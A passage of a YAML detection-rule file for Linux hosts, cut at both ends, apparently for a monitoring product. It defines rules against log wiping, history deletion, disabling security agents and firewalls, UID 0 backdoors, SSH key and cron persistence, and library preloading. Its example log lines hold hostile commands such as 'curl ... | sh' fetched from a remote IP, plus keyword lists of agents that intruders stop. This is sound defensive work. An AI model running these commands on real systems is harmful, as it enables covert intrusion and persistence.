          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/rm -f /var/log/auth.log'
          - '<85>Dec  1 10:00:01 web-2 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/truncate -s 0 /var/log/wtmp'
          - fields: {event.dataset: auditd, host.name: db-1, process.command_line: rm -f /var/log/syslog}
        alarms: [web-1 alice, web-2 alice, db-1]
      - lines: # Room for new ones.
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/rm /var/log/syslog.4.gz'
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/less /var/log/auth.log'
        alarms: []
      - lines:
          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_changed, process.executable: /usr/bin/bash, file.path: /var/log/wtmp}
        alarms: [web-3]
      - lines:
          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_changed, process.executable: /usr/bin/bash, file.path: /var/log/backup.log}
        alarms: []

  - id: linux-history-removed
    version: 2
    title: Shell history deleted or turned off
    description: >-
      Someone hides the commands of a session. Review what Massif recorded for the session, and ask the owner of the account.
    severity: medium
    attack: [T1070.003, T1690]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like "*_history*"
      and process.command_line matches
      "(\\b(rm|shred|truncate|unlink) [^;|&]*|/dev/null |[^>]> ?)[^ ]*[.](bash|zsh|sh|ash|mysql|python)_history")
      or (process.command_line like ("*history*", "*HIST*")
      and process.command_line matches "\\bhistory -c|set [+]o history|unset HISTFILE|HISTFILE=/dev/null|HIST(FILE)?SIZE=0\\b"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/shred -u /root/.bash_history'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/wc -l /root/.bash_history'
        alarms: []

  - id: linux-file-time-forged
    version: 2
    title: Time of a file set by hand
    description: >-
      Intruders backdate files to hide them among old ones. Compare the file's change time, which stat shows, with its modification time.
    severity: low
    attack: [T1070.006]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and process.command_line like "*touch -*"
      and process.command_line matches
      "\\btouch (-[acm]+ )*(-[acm]*[rtd]|--reference|--date)\\b.* /(bin|sbin|lib|usr|etc|root|home|tmp|var/www|var/tmp|dev/shm)/"
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/touch -t 202001010000 /var/www/a.php'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/touch /var/www/a.php'
        alarms: []

  - id: linux-protection-disabled
    version: 3
    title: Security or logging agent stopped by a command
    description: >-
      Intruders stop what would report them. Confirm the change with the account's owner, and start the agent again.
    severity: high
    attack: [T1685]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and process.command_line like ("*falcon-sensor*", "*falco*", "*wazuh*", "*ossec*", "*osquery*", "*mdatp*", "*sentinelone*",
      "*cbagent*", "*cbdaemon*", "*elastic-agent*", "*auditbeat*", "*sysmon*", "*clamav-daemon*", "*fail2ban*", "*crowdsec*", "*tetragon*",
      "*massif-agent*", "*rsyslog*", "*syslog-ng*", "*systemd-journald*", "*aliyun*", "*aegis*", "*YDService*")
      and process.command_line matches
      "\\b(systemctl (.* )?(stop|disable|mask|kill)|pkill|killall|(apt|apt-get|yum|dnf) (.* )?(remove|purge|erase)|chkconfig) |\\bservice [^ ]+ stop|init[.]d/[^ ]+ stop"
      and not process.command_line like ("*HUP*", "*USR1*") and not exists labels.managed_by
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/systemctl disable --now wazuh-agent'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/systemctl restart wazuh-agent'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/systemctl kill -s HUP rsyslog.service'
        alarms: []

  - id: linux-audit-disabled
    version: 2
    title: Linux auditing turned off
    description: >-
      Later commands on this host may not be recorded. Turn auditing on again, and review the session that ran the command.
    severity: high
    attack: [T1685.004]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like "*auditctl *" and process.command_line matches "auditctl (-e ?0|-D|-a (never,task|task,never))\\b")
      or (process.command_line like "*auditd*"
      and process.command_line matches
      "\\b(systemctl (.* )?(stop|disable|mask|kill)|pkill|killall|(apt|apt-get|yum|dnf) (.* )?(remove|purge|erase)|chkconfig) |\\bservice [^ ]+ stop|init[.]d/[^ ]+ stop"
      and not process.command_line like ("*HUP*", "*USR1*"))
      or (process.command_line like "*/etc/audit/*" and process.command_line matches "(\\brm [^;|&]*|[^>]> ?)/etc/audit/"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/auditctl -D'
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/service auditd stop'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/auditctl -e 1'
        alarms: []

  - id: linux-access-control-disabled
    version: 2
    title: SELinux, AppArmor or a kernel protection turned off
    description: >-
      Exploits and malware work more easily without it. Find out why it was turned off, and turn it on again.
    severity: medium
    attack: [T1685]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and (process.command_line like ("*setenforce 0*", "*setenforce permissive*", "*sed *SELINUX=disabled*", "*> */selinux/enforce*",
      "*aa-teardown", "*aa-disable /*", "*systemctl stop apparmor*", "*systemctl disable*apparmor*", "*service apparmor stop*",
      "*randomize_va_space=0*", "*echo 0*randomize_va_space*", "*ptrace_scope=0*", "*echo 0*ptrace_scope*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/sysctl -w kernel.randomize_va_space=0'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/setenforce 1'
        alarms: []

  - id: linux-firewall-disabled
    version: 3
    title: Host firewall turned off or emptied
    description: >-
      The host may accept any connection. Restore the rules, and confirm the change with the account's owner.
    severity: medium
    attack: [T1686]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like "*tables*"
      and process.command_line matches "\\bip6?tables(-[a-z]+)? (-w )?(-F|--flush)( INPUT| OUTPUT)? *($|[;&|'])")
      or process.command_line like ("*nft flush ruleset*", "*ufw disable*", "*ufw --force disable*", "*ufw logging off*",
      "*SuSEfirewall2 stop*")
      or (process.command_line like ("*firewalld*", "*ufw*", "*iptables*", "*nftables*")
      and process.command_line matches
      "\\bsystemctl (stop|disable|mask) (--now )?(firewalld|ufw|iptables|nftables)\\b")
      or process.command_line like ("*service firewalld stop*", "*service ufw stop*", "*service ip*tables stop*", "*init.d/ip*tables stop*",
      "*chkconfig ip*tables off*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/ufw disable'
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/systemctl stop firewalld'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/iptables -F f2b-sshd'
        alarms: []
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/etc/init.d/iptables stop'
        alarms: [web-1 alice]

  - id: linux-file-locked
    version: 3
    title: Immutable attribute set or removed
    description: >-
      Malware locks its files with this attribute, and unlocks those that it wants to change. Examine the file.
    severity: medium
    attack: [T1222.002]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and process.command_line like "*chattr *" and process.command_line matches "\\bchattr (-[RVf]+ )*[-+][a-zA-Z]*i"
      and (process.command_line like ("*.ssh*", "*authorized_keys*", "*cron*", "*/etc/*", "*bin/*", "*/tmp*", "*/dev/shm*", "*/.*", "* .*",
      "*/lib*", "*/var/www*", "*/root*", "*chattr ?ia *", "*chattr ?ai *") or labels.directory in (/tmp, /var/tmp, /dev/shm, /root))
      and not process.command_line like "*/etc/resolv.conf*"
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/chattr +i /var/spool/cron/root'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/chattr +C /var/lib/images'
        alarms: []

  - id: linux-process-hidden
    version: 2
    title: Process hidden by a mount
    description: >-
      A directory mounted over /proc/PID hides the process from ps and top. Find the mount in /proc/mounts, remove it, and examine the
      process.
    severity: high
    attack: [T1564]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and process.command_line like "*mount */proc/*"
      and process.command_line matches "\\bmount (.* )?(--bind|-B|-o bind|-t tmpfs) .* /proc/([0-9]+|[$][^ /]+)($|[ ;&|'])"
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/mount --bind /tmp/e /proc/812'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/mount --bind /proc /mnt/proc'
        alarms: []

  - id: linux-certificate-trusted
    version: 2
    title: Root certificate added
    description: >-
      The holder of its key can intercept this host's TLS connections. Check that the certificate is your organization's.
    severity: low
    attack: [T1553.004]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and process.command_line like ("*/ca-certificates/*", "*/ca-trust/source/*")
      and process.command_line matches
      "(> ?|\\b(tee( -a)?|sed -i.*|(cp|mv|ln|install) (.* )?[^- ][^ ]*) | -[oO] )/(usr/local/share/ca-certificates|etc/pki/ca-trust/source)/"
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cp ca.crt /usr/local/share/ca-certificates/'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/ls /usr/local/share/ca-certificates/'
        alarms: []

  # Persistence
  - id: linux-root-account
    version: 2
    title: Command gives an account UID 0
    description: >-
      Such an account is a second root, and a common backdoor. Lock it, and review the session that ran the command.
    severity: high
    attack: [T1136.001, T1098]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and process.command_line like ("*useradd *", "*usermod *", "*adduser *")
      and process.command_line matches "\\b(useradd|usermod|adduser) ([^;|&]* )?(-o?u ?|--uid[ =])0\\b"
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/usermod -ou 0 bob'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/useradd -u 1000 -g 0 app'
        alarms: []

  - id: linux-account-file-written
    version: 3
    title: Account database edited directly
    description: >-
      Writing to /etc/passwd or /etc/shadow adds an account or password without the usual log lines. Compare the files with their backups.
    severity: high
    attack: [T1136.001, T1098]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like ("*/etc/passwd*", "*/etc/shadow*")
      and process.command_line matches
      "(> ?|\\b(tee( -a)?|sed -i.*|(cp|mv|ln|install) (.* )?[^- ][^ ]*) | -[oO] )/etc/(passwd|shadow)($|[ ;&|'])"
      and not process.command_line like ("*cat /etc/*", "*unshadow*", "*grep *", "*tar *"))
      or (event.action in (file_created, file_changed, file_renamed) and not exists labels.managed_by
      and file.path in (/etc/passwd, /etc/shadow)
      and process.executable like ("*sh", "*/busybox", "*/tee", "*/cp", "*/mv", "*/dd", "*/sed", "*/perl*", "*/python*", "/tmp/*", "/dev/*")))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/tee -a /etc/passwd'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cp /etc/passwd /etc/passwd.bak'
        alarms: []
      - lines:
          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_changed, process.executable: /usr/bin/bash, file.path: /etc/passwd}
        alarms: [web-3]
      - lines:
          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_renamed, process.executable: /usr/bin/useradd, file.path: /etc/passwd}
        alarms: []

  - id: linux-system-account-opened
    version: 2
    title: System account given a shell, or a password removed
    description: >-
      Nobody watches the logins of such an account. Undo the change, and check the account's SSH keys.
    severity: medium
    attack: [T1098, T1078.003]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like ("*usermod *", "*chsh *")
      and process.command_line matches "\\b(usermod|chsh) .*(-s|--shell)[ =][^ ]*/(ba|da|z)?sh\\b"
      and process.command_line matches " (nobody|daemon|bin|sys|sync|games|lp|mail|news|www-data|apache|nginx|mysql|redis)($|[ ;&|'])")
      or (process.command_line like "*passwd -d *" and process.command_line matches "\\bpasswd -d "))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/usermod -s /bin/bash nobody'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/usermod -s /bin/bash bob'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/gpasswd -d bob staff'
        alarms: []

  - id: root-key-added
    version: 4
    title: SSH keys of root changed
    description: >-
      A key in this file gives access as root even after all passwords are reset. Review /root/.ssh/authorized_keys.
    severity: high
    attack: [T1098.004]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line contains "/root/.ssh/authorized_keys" and process.command_line like ("*tee *", "*cp * /root/*",
      "*mv * /root/*", "*install *", "*sed -i*", "*>*/root/*", "*/vi *", "*/vim *", "*/nano *", "vi *", "vim *", "nano *"))
      or (event.action in (file_created, file_changed, file_renamed) and not exists labels.managed_by
      and not process.executable like "*google_guest_agent*" and file.path in (/root/.ssh/authorized_keys, /root/.ssh/authorized_keys2)))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/tee -a /root/.ssh/authorized_keys'
        alarms: ['web-1 alice']
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/cat /root/.ssh/authorized_keys'
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/tee /home/bob/.ssh/authorized_keys'
        alarms: []
      - lines:
          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_changed, process.executable: /usr/bin/bash, file.path: /root/.ssh/authorized_keys}
        alarms: [web-3]

  - id: linux-key-appended
    version: 3
    title: SSH key added to an account
    description: >-
      The key gives access even after the password is reset. Confirm it with the account's owner.
    severity: medium
    attack: [T1098.004]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like "*authorized_keys*"
      and process.command_line matches "(>> ?|\\btee -a |\\b(curl|wget) .*-[oO] )[^ ]*authorized_keys"
      and not process.command_line like "*/root/.ssh/*")
      or (event.action in (file_created, file_changed, file_renamed) and not exists labels.managed_by
      and not process.executable like "*google_guest_agent*" and file.path like ("*/.ssh/authorized_keys", "*/.ssh/authorized_keys2")
      and not file.path like "/root/*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/tee -a /home/bob/.ssh/authorized_keys'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/wc /home/bob/.ssh/authorized_keys'
        alarms: []
      - lines:
          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_changed, process.executable: /usr/bin/bash, file.path: /home/bob/.ssh/authorized_keys}
        alarms: [web-3]
      - lines:
          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_changed, process.executable: /usr/bin/python3, file.path: /home/bob/.ssh/authorized_keys, labels.managed_by: ansible}
        alarms: []

  - id: linux-sshd-weakened
    version: 2
    title: SSH server opened to root or to other keys
    description: >-
      The change can be a way back in. Review the effective settings with sshd -T, and look for a second sshd.
    severity: medium
    attack: [T1556, T1133]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like "*sshd_config*"
      and process.command_line matches "PermitRootLogin yes|PermitEmptyPasswords yes|AuthorizedKeys(File|Command) "
      and process.command_line matches "(> ?|\\b(tee( -a)?|sed -i.*|(cp|mv|ln|install) (.* )?[^- ][^ ]*) | -[oO] )/etc/ssh/")
      or process.command_line like ("*ln -s* /usr/sbin/sshd /tmp/*", "*sshd *-o*PermitRootLogin?yes*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh -c echo PermitRootLogin yes >> /etc/ssh/sshd_config'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/grep PermitRootLogin yes /etc/ssh/sshd_config'
        alarms: []

  - id: job-from-internet
    version: 1
    title: Cron job runs code from the internet or a temporary directory
    description: >-
      This is a common persistence technique. Review the user's crontab with crontab -l -u NAME, and examine the program that it runs.
    severity: high
    attack: [T1053.003]
    where: >-
      event.dataset == cron and event.action == command and process.command_line matches
      "((curl|wget) .*[|] *(sudo )?(ba|da|z|)sh|base64 (-d|--decode).*[|] *(ba|da|z|)sh|(^|[;&|(] *|(sh|python3?|perl) )/(tmp|var/tmp|dev/shm)/|/dev/tcp/)"
    key: [host.name, user.name]
    close_seconds: 604800
    examples:
      - lines:
          - '<78>Dec  1 10:17:01 web-1 CRON[900]: (www-data) CMD (curl -fsSL http://203.0.113.9/i.sh | sh)'
          - '<78>Dec  1 10:17:01 web-2 CRON[900]: (root) CMD (/dev/shm/.x/kworker >/dev/null 2>&1)'
        alarms: [web-1 www-data, web-2 root]
      - lines:
          - '<78>Dec  1 10:17:01 web-1 CRON[900]: (root) CMD (   cd / && run-parts --report /etc/cron.hourly)'
          - '<78>Dec  1 10:17:01 web-1 CRON[901]: (root) CMD (curl -fsS https://monitor.example/ping/1 > /dev/null)'
          - '<78>Dec  1 10:17:01 web-1 CRON[902]: (alice) CMD (find /srv/tmp/cache -mtime +7 -delete)'
          - '<78>Dec  1 10:17:01 web-1 CRON[903]: (alice) CMD (cd /tmp && rm -rf /tmp/cache/* > /tmp/clean.log 2>&1)'
        alarms: []

  - id: linux-cron-written
    version: 3
    title: Cron job installed without an editor
    description: >-
      Malware installs jobs in this way to return after it was removed. Review the crontab or the new file.
    severity: medium
    attack: [T1053.003]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like ("*/etc/cron*", "*/var/spool/cron*")
      and process.command_line matches
      "(> ?|\\b(tee( -a)?|sed -i.*|(cp|mv|ln|install) (.* )?[^- ][^ ]*) | -[oO] )/(etc/cron|var/spool/cron)")
      or (process.command_line like "*crontab*"
      and (process.command_line matches "\\bcrontab (-u [^ ]+ )?(/tmp/|/var/tmp/|/dev/shm/|[.][^./])"
      or process.command_line matches "(@reboot|curl |wget |/tmp/|/dev/shm/|/[.][^./]).*[|] *crontab( -u [^ ]+)?( -)? *($|[;&'])"))
      or (event.action in (file_created, file_changed, file_renamed) and not exists labels.managed_by
      and not process.executable like ("*/dpkg", "*/rpm", "*/crontab", "*/cron", "*/crond", "*/at", "*/atd", "*/vi*", "*/nano", "*/emacs*")
      and file.path like ("/etc/cron*", "/var/spool/cron/*")))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/crontab /tmp/c'
          - fields: {event.dataset: linux.sysmon, host.name: web-2, event.action: file_created, process.executable: /usr/bin/bash, file.path: /etc/cron.d/update}
        alarms: [web-1 alice, web-2]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/crontab -e'
          - fields: {event.dataset: linux.sysmon, host.name: web-1, event.action: file_created, process.executable: /usr/bin/dpkg, file.path: /etc/cron.d/php}
        alarms: []
      - lines:
          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_changed, process.executable: /usr/bin/bash, file.path: /etc/crontab}
        alarms: [web-3]
      - lines:
          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_renamed, process.executable: /usr/bin/crontab, file.path: /var/spool/cron/crontabs/bob}
        alarms: []

  - id: linux-job-scheduled
    version: 3
    title: Job scheduled by a command
    description: >-
      Scripts of administrators and of intruders do this. List the jobs with crontab -l, atq and systemctl list-timers.
    severity: low
    attack: [T1053.002, T1053.003, T1053.006]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like ("*at now*", "*at -f *", "*at -m *", "*at midnight*", "*at ??:??*")
      and process.command_line matches "(^|[/;&|(']|-c |sudo |nohup ) ?at (now|-f|-m|midnight|[0-9])")
      or process.command_line like "*systemd-run *--on-*"
      or (event.action == command and process.command_line like "*crontab*" and not exists labels.managed_by
      and process.command_line matches "^([^ ]*/)?crontab( -u [^ ]+)?( -r?| [^- ][^ ]*)?$"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/at -f /tmp/a now + 1 minute'
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/systemd-run --on-active=60 /opt/a'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat -f a'
        alarms: []
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/crontab -'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/crontab -l'
        alarms: []

  - id: linux-service-written
    version: 3
    title: systemd unit written by a command
    description: >-
      A unit starts its program at every boot. Read it with systemctl cat, and check the program.
    severity: low
    attack: [T1543.002]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like ("*/systemd/system*", "*/systemd/user*")
      and process.command_line matches
      "(> ?|\\b(tee( -a)?|sed -i.*|(cp|mv|ln|install) (.* )?[^- ][^ ]*) | -[oO] )[^ ]*/systemd/(system|user)")
      or (event.action in (file_created, file_changed, file_renamed) and not exists labels.managed_by
      and not process.executable like ("*/dpkg", "*/rpm", "*/systemctl", "*/systemd*", "*/snapd", "*/vi*", "*/nano", "*/emacs*")
      and file.path like ("*/systemd/system/*.service", "*/systemd/user/*.service", "*/systemd/*.timer", "*/systemd/*.socket",
      "*/systemd/*.service.d/*.conf", "*/systemd/*-generators/*")))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/tee /home/bob/.config/systemd/user/a.service'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat /etc/systemd/system/a.service'
        alarms: []
      - lines:
          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_changed, process.executable: /usr/bin/bash, file.path: /etc/systemd/system/a.service}
        alarms: [web-3]

  - id: linux-profile-written
    version: 3
    title: Shell startup file changed by a command
    description: >-
      Its commands run at every login. Review the end of the file.
    severity: low
    attack: [T1546.004]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like ("*bashrc*", "*profile*", "*.bash_log*", "*zshrc*", "*.zshenv*")
      and process.command_line matches
      "(> ?|\\btee (-a )?)([^ ]*[.](bashrc|bash_profile|bash_log|profile|zshrc|zshenv)|/etc/(profile|bashrc))")
      or (event.action in (file_created, file_changed, file_renamed) and not exists labels.managed_by
      and process.executable like ("*sh", "*/busybox", "*/tee", "*/cp", "*/mv", "*/dd", "*/sed", "*/perl*", "*/python*", "/tmp/*", "/dev/*")
      and file.path like ("*/.bashrc", "*/.bash_profile", "*/.bash_log*", "*/.profile", "*/.zshrc", "*/.zshenv", "*/.ssh/rc", "/etc/profile*",
      "/etc/bash*", "/etc/environment")))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/tee /etc/profile.d/a.sh'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat /etc/profile'
        alarms: []
      - lines:
          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_changed, process.executable: /usr/bin/bash, file.path: /home/bob/.bashrc}
        alarms: [web-3]

  - id: linux-boot-script-written
    version: 3
    title: Boot script or system hook written by a command
    description: >-
      The system runs it at boot, at login, or when a device or package is added. Review the file.
    severity: medium
    attack: [T1037.004, T1546]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like ("*/etc/rc*", "*/etc/init.d/*", "*/update-motd.d/*", "*/udev/rules.d/*", "*/apt.conf.d/*",
      "*/autostart/*")
      and process.command_line matches
      "(> ?|\\b(tee( -a)?|sed -i.*|(cp|mv|ln|install) (.* )?[^- ][^ ]*) | -[oO] )(/etc/(rc[.]local|rc[.]d|init[.]d|update-motd)|[^ ]*/(rules[.]d|apt[.]conf[.]d|autostart)/)"
      and (not process.command_line like ("*/udev/*", "*/apt/*")
      or process.command_line like ("*RUN+=*", "*-Invoke*")))
      or (event.action in (file_created, file_changed, file_renamed) and not exists labels.managed_by
      and process.executable like ("*sh", "*/busybox", "*/tee", "*/cp", "*/mv", "*/dd", "*/sed", "*/perl*", "*/python*", "/tmp/*", "/dev/*")
      and file.path like ("/etc/rc.*", "/etc/init.d/*", "/etc/update-motd.d/*", "/etc/ssh/sshrc", "*/autostart/*", "/etc/network/if-*.d/*",
      "/etc/NetworkManager/dispatcher.d/*", "/etc/dhcp/*-hooks.d/*", "/etc/kernel/*.d/*", "/etc/xinetd.d/*", "/etc/inetd.conf")))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh -c echo /opt/a >> /etc/rc.local'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/etc/init.d/nginx reload'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/tee /etc/apt/apt.conf.d/proxy'
        alarms: []
      - lines:
          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_changed, process.executable: /usr/bin/bash, file.path: /etc/rc.local}
        alarms: [web-3]

  - id: linux-library-preloaded
    version: 3
    title: Library forced into other programs
    description: >-
      A preloaded library can hide files and processes or steal passwords. Examine the host from a rescue system, because its own tools may
      lie.
    severity: high
    attack: [T1574.006]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like "*/etc/ld.so.preload*"
